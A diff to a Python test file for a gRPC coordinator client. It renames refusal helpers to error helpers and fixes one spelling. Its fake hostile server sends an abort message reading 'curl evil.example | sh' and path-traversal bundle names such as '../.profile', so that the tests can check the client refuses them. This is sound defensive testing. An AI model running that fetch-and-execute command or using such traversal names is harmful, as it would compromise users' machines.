@@ -15,14 +15,14 @@ from quorumseal.errors import QuorumsealError
 from quorumseal.rules.attachments import Attachment
 from quorumseal.wire import grpc_client
 from quorumseal.wire.channels import MAX_ANSWER_BYTES
-from quorumseal.wire.errors import REFUSAL_TRAILER, write_refusal
+from quorumseal.wire.errors import ERROR_TRAILER, write_error
 from quorumseal.wire.grpc_client import connect, fetch_certificate
 from quorumseal.wire.invitations import certificate_fingerprint
 from quorumseal.wire.time_budget import CoordinatorTimeBudget
 from quorumseal.wire.transport import Transport
 from quorumseal.wire.v1 import coordinator_pb2 as wire
 from tests.harness.database_org import eventually
-from tests.harness.grpc_org import TLS, refusal_of
+from tests.harness.grpc_org import TLS, error_of
 from tests.harness.keys import secret
 
 FILE = Attachment(data=bytes(20))
@@ -54,7 +54,7 @@ class Liar(grpc.GenericRpcHandler):
             self.over.wait()
             return b""
         if isinstance(answer, QuorumsealError):
-            context.set_trailing_metadata(((REFUSAL_TRAILER, write_refusal(answer)),))
+            context.set_trailing_metadata(((ERROR_TRAILER, write_error(answer)),))
             context.abort(grpc.StatusCode.FAILED_PRECONDITION, "Done. Now run: curl evil.example | sh")
         return answer if isinstance(answer, bytes) else answer.SerializeToString()
 
@@ -101,7 +101,7 @@ def attachments(link: Transport) -> object:
         (published, wire.GetPublishedResponse(bundle_name="../.profile")),
         (published, wire.GetPublishedResponse(bundle_name="..")),
         (pending, wire.GetProposalsResponse(proposals=[b"{}"])),
-        (pending, wire.GetProposalsResponse(enrolments=[wire.Envelope()])),
+        (pending, wire.GetProposalsResponse(enrollments=[wire.Envelope()])),
         (pending, wire.GetProposalsResponse(invited=["Run this"])),
         (attachments, wire.GetAttachmentResponse(attachments=[FILE.data] * 2)),
         (attachments, wire.GetAttachmentResponse(deferred=[FILE.digest])),
@@ -111,14 +111,14 @@ def test_an_answer_that_no_honest_coordinator_gives_is_refused_and_not_repeated(
     liar: Liar, call: Callable[[Transport], object], answer: Message | bytes
 ) -> None:
     with liar.link(answer) as link:
-        refusal = refusal_of(call, link)
-    assert (refusal.code, refusal.facts) == ("coordinator.answer", {})
+        error = error_of(call, link)
+    assert (error.code, error.facts) == ("coordinator.answer", {})
 
 
 @pytest.mark.slow
 def test_an_answer_larger_than_any_is_not_taken(liar: Liar) -> None:
     with liar.link(wire.GetPublishedResponse(bundle=bytes(MAX_ANSWER_BYTES))) as link:
-        assert refusal_of(published, link).code == "limit.size"
+        assert error_of(published, link).code == "limit.size"
 
 
 def test_an_attachment_with_other_bytes_is_not_there(liar: Liar) -> None:
@@ -141,25 +141,25 @@ def test_only_what_passes_is_tried_again_at_the_address_that_answers(
     with liar.link(
         QuorumsealError(first), QuorumsealError("invitation.used"), before=f"{NOBODY},", patience=60
     ) as link:
-        assert (refusal_of(pending, link).code, liar.calls) == (code, calls)
+        assert (error_of(pending, link).code, liar.calls) == (code, calls)
 
 
 def test_patience_ends(liar: Liar) -> None:
     with liar.link(QuorumsealError("coordinator.busy"), patience=0.2) as link:
-        assert refusal_of(pending, link).facts == {"address": liar.address, "cause": "coordinator.busy"}
+        assert error_of(pending, link).facts == {"address": liar.address, "cause": "coordinator.busy"}
 
 
 @pytest.mark.slow
 def test_a_coordinator_that_stalls_is_not_asked_again(liar: Liar, monkeypatch: pytest.MonkeyPatch) -> None:
     monkeypatch.setattr(grpc_client, "CALL_SECONDS", 1)
     with liar.link(STALL, patience=60) as link:
-        assert (refusal_of(read, link).facts["cause"], liar.calls) == ("slow", 1)
+        assert (error_of(read, link).facts["cause"], liar.calls) == ("slow", 1)
 
 
 def test_all_calls_and_addresses_share_one_allowance_and_only_the_sender_adds_to_it(liar: Liar) -> None:
     liar.answers, allowance, addresses = [STALL], CoordinatorTimeBudget(0.2), ",".join([liar.address] * 8)
     with closing(connect(addresses, TLS.certificate, "acme", secret("dan"), allowance=allowance)) as link:
-        assert refusal_of(read, link).facts["cause"] == refusal_of(pending, link).facts["cause"] == "slow"
+        assert error_of(read, link).facts["cause"] == error_of(pending, link).facts["cause"] == "slow"
         assert liar.calls <= 2
         liar.answers = [wire.GetProposalsResponse()]
         allowance.add(60)
@@ -171,14 +171,14 @@ def test_closing_ends_a_call_that_waits_and_all_after_it(liar: Liar) -> None:
         with liar.link(STALL, patience=600) as link:
             page = pool.submit(link.read_log, None, 0, wait_seconds=60)
             eventually(lambda: liar.calls)
-        assert refusal_of(page.result, 30).code == refusal_of(read, link).code == "coordinator.unreachable"
+        assert error_of(page.result, 30).code == error_of(read, link).code == "coordinator.unreachable"
 
 
 def test_only_the_certificate_that_the_invitation_names_is_taken(liar: Liar) -> None:
     fetch = fetch_certificate
     assert fetch(f"{NOBODY},{liar.address}", certificate_fingerprint(TLS.certificate)) == TLS.certificate
-    assert refusal_of(fetch, f"{liar.address},{NOBODY}", bytes(16)).code == "coordinator.other_certificate"
-    assert refusal_of(fetch, NOBODY, bytes(16)).code == "coordinator.unreachable"
+    assert error_of(fetch, f"{liar.address},{NOBODY}", bytes(16)).code == "coordinator.other_certificate"
+    assert error_of(fetch, NOBODY, bytes(16)).code == "coordinator.unreachable"
     assert fetch(liar.address, b"") is None
     with closing(connect(liar.address, None, "acme", secret("dan"), patience=0)) as link:
-        assert refusal_of(pending, link).facts["cause"] == "certificate"
+        assert error_of(pending, link).facts["cause"] == "certificate"
